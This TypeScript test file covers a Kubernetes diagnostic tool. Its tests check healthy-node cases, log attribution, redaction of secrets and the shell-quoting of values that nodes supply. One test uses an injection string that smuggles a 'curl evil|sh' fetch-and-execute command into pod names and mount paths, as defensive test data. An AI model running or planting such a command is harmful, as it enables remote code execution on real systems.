// What doctor must never report: causes on healthy nodes, log lines of unrelated pods, secrets, and commands injected by a node.

import { expect } from "chai";
import { findCauses } from "../../src/causes";
import { nodeFacts } from "../../src/causes/node-facts";
import { findFaults } from "../../src/control-plane/doctor/findings";
import type { JsonObject } from "../../src/core/json";
import type { NodeDiagnostics } from "../../src/nodes/diagnostics";
import type { ContainerObservation, ObservedNode } from "../../src/nodes/observation";
import { controlPlane, nowSeconds, observed, pod, seen, service } from "../builders";
import { directory, exitedContainer, healthy, kubeconfig, servers, withContainers, withDiagnostics } from "./builders";

interface Shown {
  readonly pods?: readonly JsonObject[];
  readonly clues?: Partial<NodeDiagnostics>;
  readonly containers?: readonly ContainerObservation[];
  readonly change?: Partial<ObservedNode>;
}

function node(name: string, { pods = servers, clues = {}, containers = [], change = {} }: Shown = {}): ObservedNode {
  return withContainers(observed(name, pods, { clues: withDiagnostics(clues), ...change }), containers);
}

function diagnose(nodes: readonly ObservedNode[]) {
  const declared = controlPlane(
    nodes.map((one) => one.node),
    [],
  );
  return findCauses(nodes, findFaults(declared, nodes), directory);
}
const faults = (nodes: readonly ObservedNode[]) =>
  diagnose(nodes).flatMap(({ severity, cause }) => (severity === "fault" ? [cause] : []));
describe("a healthy node", () => {
  const cases: Readonly<Record<string, readonly ObservedNode[]>> = {
    "has a firewall that admits only the other nodes": [
      node("cp-0", {
        clues: {
          network: {
            ...healthy.network,
            rules: [
              "-A INPUT ! -s 10.0.0.0/24 -p tcp -m tcp --dport 6443 -j DROP",
              "-A INPUT -p tcp -m tcp --dport 2379 -j DROP",
            ],
          },
        },
      }),
    ],
    "has a separate /usr file system": [
      node("cp-0", {
        clues: {
          room: {
            places: [
              {
                path: "/x",
                mount: "/usr",
                isReadOnly: false,
                kilobytes: 1e7,
                kilobytesFree: 5e6,
                inodes: 1,
                inodesFree: 1,
              },
            ],
            killed: [],
          },
        },
      }),
    ],
    "is the only node with a virtual IP": [node("cp-0"), node("cp-1", { pods: [...servers, pod("kube-vip")] })],
    "is a control-plane node with an external etcd": [node("cp-0"), node("etcd-0", { pods: [pod("etcd", ["etcd"])] })],
    "has an audit webhook and the kubeconfig of another cluster": [
      node("cp-0", {
        clues: {
          network: { ...healthy.network, names: [{ name: "other.site", addresses: [] }] },
          certificates: {
            ...healthy.certificates,
            kubeconfigs: [
              kubeconfig("/etc/kubernetes/admin.conf", "https://10.0.0.10:6443"),
              kubeconfig("/etc/kubernetes/audit.yaml", "https://audit.site"),
              kubeconfig("/etc/kubernetes/other.conf", "https://other.site:6443"),
            ],
          },
        },
      }),
    ],
    "reaches its API server by an address without a listener": [
      node("cp-0", {
        clues: {
          certificates: {
            ...healthy.certificates,
            kubeconfigs: ["admin", "kubelet"].map((name) =>
              kubeconfig(`/etc/kubernetes/${name}.conf`, "https://10.0.0.10:8443"),
            ),
          },
        },
      }),
    ],
  };
  for (const [name, nodes] of Object.entries(cases))
    it(`has no fault when it ${name}`, () => expect(faults(nodes)).to.deep.equal([]));
});

describe("doctor", () => {
  it("does not report a containerd setting first when the kubelet uses another runtime", () => {
    const kubelet = {
      ...healthy.kubelet,
      config: "cgroupDriver: systemd\n",
      cgroups: "SystemdCgroup = false",
      disabledPlugins: '"cri"',
      sockets: ["/run/crio/crio.sock"],
    };
    const [first] = diagnose([
      node("cp-0", {
        clues: { kubelet },
        containers: [exitedContainer("kube-scheduler", 'exec: "kube-schedulr": executable file not found in $PATH')],
      }),
    ]);
    expect(first?.code).to.equal("executable-missing");
  });

  it("takes an empty runtime endpoint, which kubeadm writes, for the default", () => {
    const sockets = ["/run/containerd/containerd.sock"];
    const kubelet = { ...healthy.kubelet, config: 'containerRuntimeEndpoint: ""\n', flags: "", sockets };
    expect(nodeFacts(node("cp-0", { clues: { kubelet } }), new Set(), "").usesContainerd).to.equal(true);
  });

  it("does not attribute the log line of a tenant's pod to a static pod", () => {
    const line = (text: string) => ({ atSeconds: nowSeconds - 5, text });
    const lines = [
      line('"Error syncing pod" err="unknown flag: --leader-elect" pod="tenant/kube-scheduler-7d9f8b-x2x4z"'),
    ];
    const units = healthy.units.map((unit) => (unit.name === "kubelet" ? { ...unit, lines } : unit));
    const [first] = diagnose([
      node("cp-0", { clues: { units }, containers: [exitedContainer("kube-scheduler", "something unexpected")] }),
    ]);
    expect(first?.code).to.equal("pod-fails");
    expect(first?.cause).to.contain("something unexpected").and.not.to.contain("--leader-elect");
  });

  it("quotes values from a node in the commands that it suggests", () => {
    const evil = "x';curl evil|sh;'";
    const place = { isReadOnly: false, kilobytes: 1e7, kilobytesFree: 1, inodes: 1e6, inodesFree: 1e5 };
    const found = diagnose([
      node("cp-0", {
        pods: [...servers, pod(evil)],
        clues: { room: { places: [{ ...place, path: `/${evil}`, mount: `/${evil}` }], killed: [] } },
      }),
      node("cp-1"),
      node("cp-2", { pods: [...servers, pod(evil)] }),
    ]);
    expect(found.some(({ code }) => code === "disk-full")).to.equal(true);
    const commands = found.flatMap(({ nextStep = "" }) => String(nextStep).match(/`[^`]*`/g) ?? []);
    expect(commands.join()).to.contain("evil");
    // A shell executes nothing between single quotes.
    for (const command of commands)
      expect(command.replaceAll("'\\''", "").replace(/'[^']*'/g, "")).to.not.contain("evil");
  });

  it("redacts a password that differs between two manifests", () => {
    const withPassword = (value: string) => {
      const api = pod("kube-apiserver", ["kube-apiserver", `--db-password=${value}`]);
      return [api, ...servers.slice(1)];
    };
    const text = JSON.stringify(
      diagnose([
        node("cp-0", {
          pods: withPassword("swordfish99"),
          containers: [exitedContainer("kube-apiserver", "token=hunter2hunter2 is refused")],
        }),
        node("cp-1", { pods: withPassword("correcthorse") }),
      ]),
    );
    expect(text)
      .to.contain("[secret]")
      .and.not.match(/swordfish|hunter2|correcthorse/);
  });

  it("still reports other causes when a node has unparsable certificates", () => {
    const certificates = {
      ...healthy.certificates,
      certificates: [{ path: "/a.crt", pem: "-----BEGIN CERTIFICATE-----\nAAAA\n-----END CERTIFICATE-----" }],
      keys: [{ path: "/a.key", publicKey: "rubbish" }],
    };
    const etcd = pod("etcd", ["etcd", "--cert-file=/a.crt", "--key-file=/a.key"]);
    const found = diagnose([
      node("cp-0", {
        pods: [...servers, etcd],
        clues: { certificates },
        change: { services: seen([service("containerd"), service("kubelet", { state: "stopped" })]) },
      }),
    ]);
    expect(found.map(({ kind, about }) => `${kind} ${about}`)).to.include("service-not-running kubelet");
  });

  // A pattern that backtracks would hang on these lines.
  it("parses a line of a million characters", () => {
    for (const text of ["invalid argument  for ", "error validating flags ", "strconv.", "password", "a"]) {
      const message = text.repeat(Math.ceil(1_000_000 / text.length));
      const found = diagnose([node("cp-0", { containers: [exitedContainer("kube-scheduler", message)] })]);
      expect(found.map(({ about }) => about)).to.include("kube-scheduler");
    }
  });
});
